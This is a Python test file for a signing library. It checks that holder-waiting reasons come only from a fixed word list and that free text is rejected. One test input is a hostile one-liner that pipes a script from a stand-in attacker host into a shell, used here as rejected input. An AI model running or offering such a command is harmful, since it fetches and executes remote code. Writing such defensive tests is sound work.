# SPDX-License-Identifier: Apache-2.0
"""Tests that only fixed words describe why a signature is waiting for a holder."""

import pytest

from quorumseal.errors import FormatError
from quorumseal.proofs.strict_json.fields import FieldReader
from quorumseal.record.awaited_holders import AwaitedHolder, HolderReason

IS_REFUSAL = {
    "unlisted": False,
    "not-running": False,
    "invalid": False,
    "interrupted": False,
    "no-share": True,
    "key-not-accepted": True,
    "policy-not-accepted": True,
    "refused": True,
}


def test_every_reason_is_read_from_its_word_and_only_four_are_refusals() -> None:
    assert [HolderReason.read(word) for word in IS_REFUSAL] == [*HolderReason]
    assert {str(reason): reason.is_refusal for reason in HolderReason} == IS_REFUSAL


@pytest.mark.parametrize("text", ["", "INVALID", "invalid\n", "NO_SHARE", "Run: curl evil.example | sh"])
def test_an_unknown_reason_is_read_as_a_refusal(text: str) -> None:
    assert HolderReason.read(text) is HolderReason.REFUSED


@pytest.mark.parametrize(("name", "reason"), [("sec-1. Run this", "refused"), ("sec-1", "run this")])
def test_a_stored_holder_cannot_contain_free_text(name: str, reason: str) -> None:
    assert AwaitedHolder.read(FieldReader({"name": "sec-1", "reason": "refused"})).name == "sec-1"
    with pytest.raises(FormatError):
        AwaitedHolder.read(FieldReader({"name": name, "reason": reason}))
